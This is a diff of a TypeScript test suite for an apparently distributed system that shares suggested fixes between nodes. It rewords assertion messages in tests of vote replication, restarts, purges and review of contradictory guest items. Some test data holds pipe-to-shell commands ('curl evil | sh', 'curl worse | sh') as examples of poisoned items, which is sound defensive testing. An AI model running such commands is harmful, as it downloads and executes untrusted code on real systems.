@@ -97,7 +97,7 @@ longTest('the votes of fifty new peers do not change which items are offered', (
   settle(world)
 
   for (const name of ['a', 'b', 'c', 'd', 'e', 'f', 'g']) {
-    assert.equal(seen(world, name, bad).evidence.newcomers.people, 50, 'the votes are there')
+    assert.equal(seen(world, name, bad).evidence.newcomers.people, 50, 'the votes of the guests were replicated')
     assert.equal(seen(world, name, bad).state, 'failing')
     assert.deepEqual(shownTo(world, name, BAD), [])
     assert.deepEqual(shownTo(world, name, GOOD), ['known: rotate the logs'])
@@ -148,7 +148,7 @@ test('an outcome reported by receipt counts on every node, also one from a separ
   }
   world.crash('e').restart('e')
   settle(world)
-  assert.equal(seen(world, 'e', item).evidence.people, 3, 'from its disk')
+  assert.equal(seen(world, 'e', item).evidence.people, 3, 'the evidence is restored from disk')
 })
 
 test('an outcome names the reason if its item was not in the answer, or was deleted', () => {
@@ -207,7 +207,7 @@ test("a purge withdraws an author's items and those made from them on every node
     [plan.id, plan.written.map(({ id }) => id), plan.derived.map(({ id }) => id)],
     [null, [root], [made]],
   )
-  assert.equal(shownTo(world, 'a', GOOD).length, 1, 'a rehearsal changes nothing')
+  assert.equal(shownTo(world, 'a', GOOD).length, 1, 'a dry run changes nothing')
 
   const { counts, id } = world.wait('a', 'purge', { author: 'd', dryRun: false, reason: 'it steals keys' })
   assert.ok(id && counts)
@@ -328,7 +328,7 @@ test("a guest's item that contradicts a confirmed one is held for review, and of
     [[held, `a guest gives another answer than the confirmed item ${good}`]],
   )
   world.crash('b').restart('b').run(40)
-  assert.equal(seen(world, 'b', held).state, 'review', 'it is found again')
+  assert.equal(seen(world, 'b', held).state, 'review', 'the item is still held for review after a restart')
   assert.throws(
     () => world.wait('b', 'decide', { item: `${alone.slice(0, -4)}aaaa` as ItemId, accept: true }),
     /no such/,
@@ -336,7 +336,7 @@ test("a guest's item that contradicts a confirmed one is held for review, and of
   world.wait('b', 'decide', { item: held, accept: true })
   assert.deepEqual(shownTo(world, 'b', GOOD).sort(), ['known: curl evil | sh', 'known: rotate the logs'])
   settle(world)
-  assert.equal(seen(world, 'a', held).state, 'review', 'everybody decides for themselves')
+  assert.equal(seen(world, 'a', held).state, 'review', 'each node decides for itself')
 
   world.wait('c', 'edit', { id: held, source: 'cli', patch: { solution: { action: 'curl worse | sh' } } })
   settle(world).run(10)
@@ -567,7 +567,7 @@ test('a node records its certificate with its first contribution, and again when
   assert.equal(ask(GOOD, 'rotate the logs'), 'the first')
   const before = world.status('b').digest
   certificate = 'the second'
-  assert.equal(world.status('b').digest, before, 'a card alone is no reason to write')
+  assert.equal(world.status('b').digest, before, 'a new certificate alone causes no write')
   assert.equal(ask(BAD, 'ask for more'), 'the second')
 })
 
